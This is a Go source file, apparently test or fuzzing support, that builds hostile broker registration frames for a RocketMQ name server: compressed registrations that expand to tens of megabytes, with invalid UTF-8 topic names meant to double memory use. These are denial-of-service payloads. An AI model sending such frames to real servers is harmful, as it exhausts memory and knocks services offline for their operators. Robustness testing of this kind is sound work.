package rocketmq

import (
	"bytes"
	"compress/zlib"
	"encoding/binary"
	"fmt"
	"hash/crc32"
	"strconv"
	"strings"
)

// InvalidUTF8Registration returns a small registration that has 36 MB when it is decompressed. Every second byte of the
// topic names is invalid UTF-8. A server that replaces each invalid byte by the character U+FFFD, which has three
// bytes, needs twice as much memory.
func InvalidUTF8Registration() *Frame {
	r := Registration{Cluster: "bad", Broker: "poison", Addr: "239.4.4.6:10911", Compressed: true}
	for i := range 90_000 {
		r.Topics = append(r.Topics, fmt.Sprint(i)+strings.Repeat("a\xff", 200))
	}
	return r.Frame()
}

// HugeRegistration returns the compressed registration of a broker with many topics. The name of each topic is
// fmt.Sprintf(format, broker, number of the topic). If format contains no %, all topics have the same name.
func HugeRegistration(broker, topics int, format string) *Frame {
	f := Registration{
		Cluster: "hostile", Broker: fmt.Sprintf("b%d", broker), Addr: fmt.Sprintf("239.5.0.%d:10911", broker), Compressed: true,
	}.Frame()
	var raw []byte
	text := func(s []byte) { raw = append(binary.BigEndian.AppendUint32(raw, uint32(len(s))), s...) }
	text([]byte(`{"counter":1,"stateVersion":0,"timestamp":1}`))
	raw = binary.BigEndian.AppendUint32(raw, uint32(topics))
	var topic []byte
	for i := range topics {
		if topic = append(topic[:0], format...); strings.Contains(format, "%") {
			topic = fmt.Appendf(topic[:0], format, broker, i)
		}
		text(append(topic, " 8 8 6 SINGLE_TAG"...))
	}
	text([]byte("[]"))                          // list of filter servers
	raw = binary.BigEndian.AppendUint32(raw, 0) // number of topics with static queue mappings
	f.Body = Deflate(raw)
	f.Fields["bodyCrc32"] = strconv.Itoa(int(crc32.ChecksumIEEE(f.Body) & 0x7fffffff))
	return f
}

// Deflate compresses data with zlib.
func Deflate(data []byte) []byte {
	var out bytes.Buffer
	w, _ := zlib.NewWriterLevel(&out, zlib.BestSpeed) // NewWriterLevel fails only for an invalid compression level
	_, _ = w.Write(data)                              // a write to a bytes.Buffer never fails
	_ = w.Close()
	return out.Bytes()
}
